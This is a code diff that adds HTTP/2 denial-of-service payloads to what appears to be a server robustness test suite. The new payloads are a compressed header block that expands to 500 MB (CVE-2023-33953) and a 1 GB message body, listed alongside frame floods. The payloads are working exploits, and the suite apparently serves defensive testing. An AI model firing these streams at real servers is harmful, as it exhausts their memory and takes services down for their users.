@@ -8,8 +8,8 @@ import struct
 from typing import Callable, Dict, Iterable, Iterator, NamedTuple
 
 from support.certificates import client_hello
-from support.http2 import (CONTINUATION, DATA, END_HEADERS, END_STREAM, HEADERS, PING, PREFACE, PRIORITY, REQUEST, RST_STREAM, SETTINGS, WINDOW_UPDATE,
-                           field, frame, headers, message)
+from support.http2 import (ACK, CONTINUATION, DATA, END_HEADERS, END_STREAM, HEADERS, PING, PREFACE, PRIORITY, REQUEST, RST_STREAM, SETTINGS,
+                           WINDOW_UPDATE, field, frame, headers, message)
 from support.messages import encode
 
 BATCH = 500  # frames or calls per string
@@ -65,6 +65,17 @@ def endless_field() -> Iterator[bytes]:
     rest = 200_000_000 - 127
     length = bytes([0x7F, *(0x80 | rest >> shift & 0x7F for shift in (0, 7, 14)), rest >> 21])
     return repeated(frame(CONTINUATION, 0, 1, b"v" * 16_000), frame(HEADERS, 0, 1, FIRST_BLOCK + b"\0\1x" + length))
+
+
+def expanding_block() -> Iterator[bytes]:
+    """A header block of 133 kB that decodes to 500 MB: 125,000 references to a long name in the dynamic table (CVE-2023-33953)."""
+    yield frame(HEADERS, 0, 1, headers(REQUEST) + field("x" * 4000, "v", form=0x40)) + frame(CONTINUATION, 0, 1, bytes([0x80 | 62]) * 250) * 500
+
+
+def oversized_message() -> Iterator[bytes]:
+    """The first 400 MB of a message whose prefix announces 1 GB. The server's initial window applies after the acknowledgement of its settings."""
+    yield frame(SETTINGS, ACK, 0) + FIRST_CALL + frame(DATA, 0, 1, message(b"", length=10 ** 9))
+    yield from itertools.repeat(frame(DATA, 0, 1, bytes(FRAME_SIZE)) * 30, 800)
 
 
 def call(stream: int, block: bytes, body: bytes) -> bytes:
@@ -126,6 +137,8 @@ ATTACKS: Dict[str, Attack] = {
     f"{CALLS:,} calls without a message": Attack(lambda: http2(streams(lambda stream: b"")), megabytes=64),
     "a header block without end": Attack(lambda: http2(endless_block())),
     "a header field without end": Attack(lambda: http2(endless_field())),
+    "a header block that expands to 500 MB": Attack(lambda: http2(expanding_block()), connections=1),
+    "a message of 1 GB": Attack(lambda: http2(oversized_message()), connections=1, pause=0.01),
     "SETTINGS": Attack(lambda: http2(repeated(frame(SETTINGS, 0, 0, struct.pack(">HI", 4, 65_535))))),
     "PING": Attack(lambda: http2(repeated(frame(PING, 0, 0, bytes(8))))),
     "PRIORITY": Attack(lambda: http2(repeated(frame(PRIORITY, 0, 1, bytes(5)), FIRST_CALL))),
